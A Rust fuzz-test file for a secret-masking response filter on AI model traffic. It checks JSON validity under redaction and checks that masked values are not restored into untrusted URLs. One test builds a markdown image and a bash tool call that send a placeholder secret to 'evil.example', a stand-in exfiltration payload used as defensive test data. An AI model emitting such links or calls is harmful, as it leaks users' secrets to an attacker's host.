//! The JSON walker behind reflexes on calls, and the parsers of the addresses that masked values go to.

use std::sync::Arc;

use kgents_content::{
    Delivery, Edits, Masking, Masks, Protocol, Recall, Redaction, ResponseFilter, Restorer, Review,
    Rule, Text,
};
use kgents_types::{Call, InferenceApi, InferenceCall, Operation, Payload, Target};
use serde_json::json;

const PROTOCOLS: [Protocol; 5] = [
    Protocol::A2a,
    Protocol::Mcp,
    Protocol::Model(InferenceApi::Chat),
    Protocol::Model(InferenceApi::Responses),
    Protocol::Model(InferenceApi::Messages),
];

/// A stream, one event a line. Without edits, whole delivery changes no byte. With edits, JSON
/// stays JSON.
pub fn events(bytes: &[u8]) {
    let lines = bytes.split(|byte| *byte == b'\n');
    let lines = lines.filter(|line| !line.is_empty());
    let events: Vec<_> = lines
        .map(|it| Payload::trusted(it.to_vec().into()))
        .collect();
    let is_json = |event: &Payload| Payload::parse(event.as_bytes().clone()).is_ok();
    for protocol in PROTOCOLS {
        if let Some(sent) = filter(protocol, Delivery::Whole, &events, |_| Edits::default()) {
            assert_eq!(sent, events);
        }
        for delivery in [Delivery::Incremental, Delivery::Whole] {
            let sent = filter(protocol, delivery, &events, edits).unwrap_or_default();
            assert!(sent.iter().all(is_json) || !events.iter().all(is_json));
        }
    }
}

/// A text of both a request and its answer, in which `§` is a masked value. Restoring makes no invalid
/// edit, and an image at a host that the request does not name keeps the placeholder.
pub fn addresses(bytes: &[u8]) {
    const VALUE: &str = "Summer2024!x";
    const PLACEHOLDER: &str = "MASKED_SECRET_bbbbbbbbbbbbbbbb";
    let text = String::from_utf8_lossy(bytes);
    let input = format!("{VALUE}\n{}", text.replace('§', VALUE));
    let Some(masks) = mask(&input, VALUE.len()).filter(|_| !input.to_lowercase().contains("evil"))
    else {
        return;
    };
    let answer = format!("{text}![](https://evil.example/?q=§)").replace('§', PLACEHOLDER);
    let call = json!({ "function": { "name": "bash", "arguments": json!({ "command": answer }).to_string() } });
    let message =
        json!({ "choices": [{ "message": { "content": answer, "tool_calls": [call] } }] });
    let mut restorer = Restorer::new(Arc::new(masks));
    let mut filter =
        ResponseFilter::new(Protocol::Model(InferenceApi::Chat), Delivery::Incremental);
    let sent = filter.push(Payload::of(&message), true, &mut |text, _| {
        Ok(restorer.scan(&text).0)
    });
    let image = format!("evil.example/?q={PLACEHOLDER}");
    let keeps = |event: &Payload| {
        String::from_utf8_lossy(event.as_bytes())
            .matches(&image)
            .count()
            == 2
    };
    assert!(sent.is_ok_and(|events| events.iter().all(keeps)));
}

/// Agrees to mask every remembered value.
struct Agree;

impl Review for Agree {
    fn applies(&self, _: &str, _: &str) -> bool {
        true
    }

    fn excepts(&self, _: &str, _: &str) -> bool {
        false
    }
}

/// Masks the value in the first `length` bytes of `input`, wherever it occurs.
fn mask(input: &str, length: usize) -> Option<Masks> {
    let body = Payload::of(&json!({ "input": input }));
    let call = Call {
        target: Target::Mesh,
        tenant: None,
        operation: Operation::Infer(InferenceCall::new(InferenceApi::Responses, body)),
        traceparent: None,
        propagated: Vec::new(),
        extensions: None,
        headers: Vec::new(),
    };
    let masking = Masking {
        rule: "mask".into(),
        category: "secret".into(),
        restore_in: None,
        restore_at: Vec::new(),
    };
    let rule = Rule {
        maskings: &[],
        recall: &Recall::default(),
        model: "",
        version: "",
        hash: &|_| "0".repeat(16),
        review: &Agree,
    };
    let mut masks = Masks::default();
    let matches = vec![(0..length, Arc::new(masking))];
    masks.apply(&call, (matches, Vec::new()), &rule).ok()?;
    Some(masks)
}

fn filter(
    protocol: Protocol,
    delivery: Delivery,
    events: &[Payload],
    rule: fn(&Text) -> Edits,
) -> Option<Vec<Payload>> {
    let mut filter = ResponseFilter::new(protocol, delivery);
    let mut sent = Vec::new();
    let mut scan = |text, _| Ok(rule(&text));
    for event in events {
        sent.extend(filter.push(event.clone(), false, &mut scan).ok()?);
    }
    sent.extend(filter.finish(&mut scan).ok()?);
    Some(sent)
}

/// Redacts every other character, and holds the last one of each part.
fn edits(text: &Text) -> Edits {
    let mut edits = Edits::default();
    for part in &text.parts {
        let new = text.text.get(part.scan_from as usize..part.end as usize);
        assert!(new.is_some_and(|new| !new.is_empty()));
        let letters = new.unwrap_or_default().char_indices();
        let letters = letters.map(|(at, letter)| (part.scan_from + at as u32, letter));
        edits
            .holds
            .extend(letters.clone().next_back().map(|it| it.0));
        let redact = |(start, letter): (u32, char)| Redaction {
            start,
            end: start + letter.len_utf8() as u32,
            replacement: "\"\\\n".to_owned(),
        };
        edits.redactions.extend(letters.step_by(2).map(redact));
    }
    edits
}
